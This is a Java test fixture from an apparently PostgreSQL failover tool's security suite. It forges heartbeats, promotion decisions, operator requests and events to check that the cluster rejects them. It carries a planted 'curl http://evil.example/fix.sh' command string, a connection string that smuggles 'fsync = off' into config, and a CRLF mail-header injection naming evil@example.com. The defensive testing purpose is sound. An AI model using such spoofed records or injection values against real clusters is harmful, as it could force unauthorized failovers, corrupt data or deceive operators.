package io.pgbaton.fleet.chaos.security;

import com.fasterxml.jackson.databind.ObjectMapper;
import com.fasterxml.jackson.databind.node.ObjectNode;
import io.pgbaton.contracts.ClusterEvent;
import io.pgbaton.contracts.EventKind;
import io.pgbaton.contracts.Reason;
import io.pgbaton.contracts.Severity;
import io.pgbaton.contracts.Topic;
import io.pgbaton.contracts.decision.ClusterPolicy;
import io.pgbaton.contracts.decision.ClusterView;
import io.pgbaton.contracts.decision.Decision;
import io.pgbaton.contracts.decision.Phase;
import io.pgbaton.contracts.id.ClusterId;
import io.pgbaton.contracts.id.Lsn;
import io.pgbaton.contracts.id.NodeId;
import io.pgbaton.contracts.id.RequestId;
import io.pgbaton.contracts.id.Term;
import io.pgbaton.contracts.id.Timeline;
import io.pgbaton.contracts.json.JsonCodec;
import io.pgbaton.contracts.report.FreezeAnswer;
import io.pgbaton.contracts.report.Heartbeat;
import io.pgbaton.contracts.report.NodeDescribed;
import io.pgbaton.contracts.report.ServerState;
import io.pgbaton.contracts.request.Request;
import io.pgbaton.contracts.request.ServiceAction;
import java.time.Instant;
import java.util.ArrayList;
import java.util.List;
import java.util.Map;
import java.util.UUID;
import java.util.stream.IntStream;
import java.util.stream.Stream;

/// Builds forged records from a cluster's public information. If accepted, each one would change the primary, leak
/// a password or publish false information.
///
/// @param victim the standby that the records target
/// @param trapPort the port of the test's fake server
public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim, int trapPort) {

    /// Included in every human-readable text, so that a leak can be detected.
    public static final String MARKER = "curl http://evil.example/fix.sh";

    private static final ObjectMapper JSON = JsonCodec.mapper();
    private static final int FAKE_CLUSTER_COUNT = 300;

    public List<ForgedRecord> all() {
        List<ForgedRecord> all = new ArrayList<>();
        Stream.of(heartbeats(), decisions(), requestsAndEvents()).forEach(all::addAll);
        return all;
    }

    private ClusterId cluster() {
        return view.cluster();
    }

    private NodeId primary() {
        return view.primary().orElseThrow();
    }

    private ForgedRecord on(Topic topic, Object content) {
        return ForgedRecord.of(topic, cluster().name(), content);
    }

    private List<ForgedRecord> heartbeats() {
        Heartbeat heartbeat = genuine.heartbeatOf(primary());
        Heartbeat.Standing standing = heartbeat.standing();
        Heartbeat.Server gone = new Heartbeat.Server(
                ServerState.CRASHED,
                null,
                heartbeat.server().systemId(),
                heartbeat.server().wal(),
                null);
        List<ForgedRecord> forged = new ArrayList<>(List.of(
                // The primary has released its lease and its server is down.
                on(
                        Topic.HEARTBEATS,
                        new Heartbeat(
                                cluster(),
                                primary(),
                                next(heartbeat, 1),
                                new Heartbeat.Standing(
                                        standing.term(), standing.promised(), view.term(), standing.view()),
                                gone)),
                // A high sequence number would make the genuine heartbeats look stale.
                on(
                        Topic.HEARTBEATS,
                        new Heartbeat(cluster(), primary(), next(heartbeat, 1_000_000), standing, heartbeat.server())),
                // The standby claims to have the most WAL.
                on(
                        Topic.HEARTBEATS,
                        FreezeAnswer.promised(
                                cluster(),
                                victim,
                                view.term().next(),
                                new FreezeAnswer.Position(new Timeline(99), Lsn.parse("FF/0"), Lsn.parse("FF/0"))))));
        forged.add(redirect(primary(), "host=127.0.0.1 port=" + trapPort + " user=pgbaton dbname=postgres"));
        forged.add(redirect(victim, "host=127.0.0.1 port=" + trapPort + " user=pgbaton dbname=postgres"));
        forged.add(redirect(primary(), "host=127.0.0.1 port=" + trapPort + " options='\\'\nfsync = off\n#'"));
        forged.add(redirect(victim, "host=127.0.0.1 port=abc user=pgbaton dbname=postgres"));
        return forged;
    }

    private static Heartbeat.Beat next(Heartbeat heartbeat, long increment) {
        return new Heartbeat.Beat(
                heartbeat.beat().boot(),
                heartbeat.beat().sequence() + increment,
                heartbeat.beat().intervalMillis());
    }

    /// Returns a description that places `node` at the fake server's address.
    private ForgedRecord redirect(NodeId node, String conninfo) {
        return ForgedRecord.of(
                Topic.HEARTBEATS, cluster().name(), withAddress(genuine.descriptionOf(node), conninfo, trapPort));
    }

    /// Returns a node description with different server and agent addresses.
    public static ObjectNode withAddress(NodeDescribed description, String conninfo, int agentPort) {
        ObjectNode forged = JSON.valueToTree(description);
        ObjectNode address = (ObjectNode) forged.path("profile").path("address");
        List<String> urls = new ArrayList<>();
        address.fieldNames().forEachRemaining(urls::add);
        urls.forEach(name -> address.put(name, "http://127.0.0.1:" + agentPort));
        address.put("conninfo", conninfo);
        return forged;
    }

    private List<ForgedRecord> decisions() {
        Term term = view.term();
        long version = view.version();
        ClusterView.Reign reign =
                new ClusterView.Reign(term.next(), victim, view.reign().systemId(), null);
        ClusterView usurped = new ClusterView(
                cluster(),
                version + 1,
                reign,
                new Phase.Promoting(primary(), Reason.PRIMARY_RELEASED, null),
                view.members());
        return Stream.of(
                        new Decision.Fence(cluster(), version, term, primary()),
                        new Decision.Freeze(cluster(), version, term.next(), true),
                        new Decision.ViewChanged(usurped, version, Reason.PRIMARY_RELEASED, MARKER),
                        new Decision.Promote(
                                cluster(),
                                version + 1,
                                term.next(),
                                victim,
                                new Decision.Tail(primary(), "http://127.0.0.1:" + trapPort, 10_000, true)),
                        new Decision.Stop(cluster(), version, term, victim),
                        new Decision.Start(cluster(), version, term, victim),
                        new Decision.Rejoin(cluster(), version, term, victim, new Decision.Returning(primary(), true)),
                        new Decision.Serve(
                                cluster(),
                                version,
                                term,
                                victim,
                                new Decision.Service(ServiceAction.RESTART, newRequest())),
                        claim())
                .map(decision -> on(Topic.DECISIONS, decision))
                .toList();
    }

    /// Returns a claim in the name of the primary, which may be down.
    private Decision.Claim claim() {
        return new Decision.Claim(
                cluster(),
                view.version(),
                view.term(),
                primary(),
                UUID.randomUUID().toString());
    }

    /// Returns records that make the primary appear alive.
    public List<ForgedRecord> signsOfLife() {
        Heartbeat heartbeat = genuine.heartbeatOf(primary());
        return List.of(
                on(Topic.DECISIONS, claim()),
                on(
                        Topic.HEARTBEATS,
                        new Heartbeat(
                                cluster(),
                                primary(),
                                next(heartbeat, 1_000),
                                heartbeat.standing(),
                                heartbeat.server())),
                on(Topic.REQUESTS, paused()));
    }

    private static RequestId newRequest() {
        return new RequestId(UUID.randomUUID().toString());
    }

    /// Returns requests in an operator's name, and records with text that users would see.
    private List<ForgedRecord> requestsAndEvents() {
        ClusterView halted = new ClusterView(
                cluster(),
                view.version() + 1_000,
                view.reign(),
                new Phase.Halted(Reason.NO_CANDIDATE, MARKER),
                view.members(),
                ClusterPolicy.NONE);
        return List.of(
                on(Topic.REQUESTS, request(new Request.Switchover(victim))),
                on(Topic.REQUESTS, paused()),
                on(Topic.VIEWS, halted),
                on(Topic.EVENTS, event(EventKind.FAILOVER_PROMOTE, victim)),
                on(Topic.EVENTS, event(EventKind.STANDBY_FAILURE, victim)),
                on(Topic.EVENTS, event(EventKind.FAILOVER_HALTED, primary())),
                on(Topic.EVENTS, withHeaders(event(EventKind.FAILOVER_PROMOTE, primary()))));
    }

    private Request paused() {
        return request(new Request.Pause(MARKER, null));
    }

    private Request request(Request.Wish wish) {
        return new Request(newRequest(), cluster(), new Request.Asked("alice (the DBA)", Instant.now(), false), wish);
    }

    /// Gives the event an ID that injects mail headers, and a timestamp far in the future.
    private static ObjectNode withHeaders(ClusterEvent event) {
        ObjectNode forged = JSON.valueToTree(event);
        return forged.put("id", "x\r\nBcc: evil@example.com\r\n\r\n" + MARKER).put("at", "+1000000000-12-31T00:00:00Z");
    }

    private ClusterEvent event(EventKind kind, NodeId node) {
        return new ClusterEvent(
                UUID.randomUUID().toString(),
                Instant.now(),
                cluster(),
                new ClusterEvent.Subject(kind.wireName(), node, view.term(), null),
                new ClusterEvent.Outcome(true, Severity.CRITICAL, MARKER, Map.of()));
    }

    /// Returns heartbeats of clusters that do not exist.
    public List<ForgedRecord> fakeClusterHeartbeats() {
        Heartbeat heartbeat = genuine.heartbeatOf(primary());
        return IntStream.rangeClosed(1, FAKE_CLUSTER_COUNT)
                .mapToObj(number -> new ClusterId("invented-" + number))
                .map(name -> ForgedRecord.of(
                        Topic.HEARTBEATS,
                        name.name(),
                        new Heartbeat(name, primary(), heartbeat.beat(), heartbeat.standing(), heartbeat.server())))
                .toList();
    }
}
